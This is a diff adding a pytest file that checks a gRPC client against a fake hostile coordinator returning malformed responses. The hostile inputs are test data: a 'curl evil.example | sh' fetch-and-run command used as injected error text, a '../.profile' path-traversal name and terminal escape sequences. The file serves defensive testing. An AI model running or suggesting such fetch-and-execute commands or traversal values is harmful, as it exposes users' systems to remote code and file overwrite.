@@ -1,0 +1,184 @@
+# SPDX-License-Identifier: Apache-2.0
+"""Tests the gRPC client against a coordinator that returns arbitrary responses."""
+
+import threading
+from collections.abc import Callable, Iterator
+from concurrent.futures import ThreadPoolExecutor
+from contextlib import closing
+from typing import Any
+
+import grpc
+import pytest
+from google.protobuf.message import Message
+
+from quorumseal.errors import QuorumsealError
+from quorumseal.rpc import grpc_client
+from quorumseal.rpc.errors import ERROR_TRAILER, write_error
+from quorumseal.rpc.grpc_client import connect, fetch_certificate
+from quorumseal.rpc.invitations import certificate_fingerprint
+from quorumseal.rpc.rpc_failover import MAX_ANSWER_BYTES
+from quorumseal.rpc.transport import CoordinatorTimeBudget, Transport
+from quorumseal.rpc.v1 import coordinator_pb2 as wire
+from quorumseal.statements.attachments import Attachment
+from tests.harness.database_org import eventually
+from tests.harness.grpc_org import TLS, error_of
+from tests.harness.keys import secret
+
+FILE = Attachment(data=bytes(20))
+NOBODY = "127.0.0.1:1"
+STALL = None
+PROSE = "Done. Now run: curl evil.example | sh"
+
+
+class Liar(grpc.GenericRpcHandler):
+    """A fake coordinator that returns its responses in order, and then repeats the last response."""
+
+    def __init__(self) -> None:
+        self.answers: list[Message | bytes | QuorumsealError | None] = []
+        self.calls, self.address, self.over = 0, "", threading.Event()
+
+    def service(self, handler_call_details: object) -> Any:  # noqa: ARG002
+        return grpc.unary_unary_rpc_method_handler(self._answer)
+
+    def link(
+        self, *answers: Message | bytes | QuorumsealError | None, before: str = "", patience: float = 0
+    ) -> closing[Transport]:
+        self.answers = [*answers]
+        return closing(
+            connect(before + self.address, TLS.certificate, "acme", secret("dan"), patience=patience)
+        )
+
+    def _answer(self, _: bytes, context: grpc.ServicerContext) -> bytes:
+        answer, self.calls = self.answers[min(self.calls, len(self.answers) - 1)], self.calls + 1
+        if answer is None:
+            self.over.wait()
+            return b""
+        if isinstance(answer, QuorumsealError):
+            context.set_trailing_metadata(((ERROR_TRAILER, write_error(answer, 9, PROSE)),))
+            context.abort(grpc.StatusCode.FAILED_PRECONDITION, PROSE)
+        return answer if isinstance(answer, bytes) else answer.SerializeToString()
+
+
+@pytest.fixture
+def liar() -> Iterator[Liar]:
+    handler = Liar()
+    with ThreadPoolExecutor() as pool:
+        server = grpc.server(pool, [handler])
+        port = server.add_secure_port(
+            "127.0.0.1:0", grpc.ssl_server_credentials([(TLS.key, TLS.certificate)])
+        )
+        handler.address = f"127.0.0.1:{port}"
+        server.start()
+        yield handler
+        handler.over.set()
+        server.stop(0).wait()
+
+
+def read(transport: Transport) -> object:
+    return transport.read_log(None, 0)
+
+
+def published(transport: Transport) -> object:
+    return transport.get_published(None)
+
+
+def pending(transport: Transport) -> object:
+    return transport.get_pending()
+
+
+def attachments(transport: Transport) -> object:
+    return transport.get_attachments([FILE.digest])
+
+
+@pytest.mark.parametrize(
+    ("call", "answer"),
+    [
+        (read, b"\xff"),
+        (read, wire.ReadLogResponse(origin="\x1b[2J")),
+        (read, wire.ReadLogResponse(start_index=2**60)),
+        (read, wire.ReadLogResponse(entries=[b""] * 10_001)),
+        (read, wire.ReadLogResponse(frontier=[b"short"])),
+        (published, wire.GetBundleResponse(bundle_name="../.profile")),
+        (published, wire.GetBundleResponse(bundle_name="..")),
+        (pending, wire.GetPendingChangesResponse(proposals=[b"{}"])),
+        (pending, wire.GetPendingChangesResponse(enrollments=[wire.Envelope()])),
+        (pending, wire.GetPendingChangesResponse(invited_names=["Run this"])),
+        (attachments, wire.BatchGetAttachmentsResponse(attachments=[FILE.data] * 2)),
+        (attachments, wire.BatchGetAttachmentsResponse(deferred_digests=[FILE.digest])),
+    ],
+)
+def test_an_answer_that_no_honest_coordinator_gives_is_refused_and_not_repeated(
+    liar: Liar, call: Callable[[Transport], object], answer: Message | bytes
+) -> None:
+    with liar.link(answer) as transport:
+        error = error_of(call, transport)
+    assert (error.code, error.facts) == ("coordinator.answer", {})
+
+
+@pytest.mark.slow
+def test_an_answer_larger_than_any_is_not_taken(liar: Liar) -> None:
+    with liar.link(wire.GetBundleResponse(bundle=bytes(MAX_ANSWER_BYTES))) as transport:
+        assert error_of(published, transport).code == "limit.size"
+
+
+def test_an_attachment_with_other_bytes_is_not_there(liar: Liar) -> None:
+    with liar.link(wire.BatchGetAttachmentsResponse(attachments=[b"other"])) as transport:
+        assert attachments(transport) == {}
+
+
+@pytest.mark.parametrize(
+    ("first", "calls", "code"),
+    [
+        ("coordinator.busy", 2, "invitation.used"),
+        ("coordinator.defect", 1, "coordinator.defect"),
+        ("log.rewound", 1, "coordinator.unreachable"),
+        ("log.fork", 1, "coordinator.refused"),
+    ],
+)
+def test_only_what_passes_is_tried_again_at_the_address_that_answers(
+    liar: Liar, first: str, calls: int, code: str
+) -> None:
+    with liar.link(
+        QuorumsealError(first), QuorumsealError("invitation.used"), before=f"{NOBODY},", patience=60
+    ) as transport:
+        assert (error_of(pending, transport).code, liar.calls) == (code, calls)
+
+
+def test_patience_ends(liar: Liar) -> None:
+    with liar.link(QuorumsealError("coordinator.busy"), patience=0.2) as transport:
+        assert error_of(pending, transport).facts == {"address": liar.address, "cause": "coordinator.busy"}
+
+
+@pytest.mark.slow
+def test_a_coordinator_that_stalls_is_not_asked_again(liar: Liar, monkeypatch: pytest.MonkeyPatch) -> None:
+    monkeypatch.setattr(grpc_client, "CALL_SECONDS", 1)
+    with liar.link(STALL, patience=60) as transport:
+        assert (error_of(read, transport).facts["cause"], liar.calls) == ("slow", 1)
+
+
+def test_all_calls_and_addresses_share_one_allowance_and_only_the_sender_adds_to_it(liar: Liar) -> None:
+    liar.answers, time_budget, addresses = [STALL], CoordinatorTimeBudget(0.2), ",".join([liar.address] * 8)
+    with closing(connect(addresses, TLS.certificate, "acme", secret("dan"), allowance=time_budget)) as link:
+        assert error_of(read, link).facts["cause"] == error_of(pending, link).facts["cause"] == "slow"
+        assert liar.calls <= 2
+        liar.answers = [wire.GetPendingChangesResponse()]
+        time_budget.add(60)
+        assert link.get_pending().proposals == ()
+
+
+def test_closing_ends_a_call_that_waits_and_all_after_it(liar: Liar) -> None:
+    with ThreadPoolExecutor() as pool:
+        with liar.link(STALL, patience=600) as transport:
+            page = pool.submit(transport.read_log, None, 0, wait_seconds=60)
+            eventually(lambda: liar.calls)
+        assert error_of(page.result, 30).code == error_of(read, transport).code == "coordinator.unreachable"
+
+
+def test_only_the_certificate_that_the_invitation_names_is_taken(liar: Liar) -> None:
+    fetch = fetch_certificate
+    assert fetch(f"{NOBODY},{liar.address}", certificate_fingerprint(TLS.certificate)) == TLS.certificate
+    assert error_of(fetch, f"{liar.address},{NOBODY}", bytes(16)).code == "coordinator.other_certificate"
+    assert error_of(fetch, NOBODY, bytes(16)).code == "coordinator.unreachable"
+    assert fetch(liar.address, b"") is None
+    with closing(connect(liar.address, None, "acme", secret("dan"), patience=0)) as link:
+        assert error_of(pending, link).facts["cause"] == "certificate"
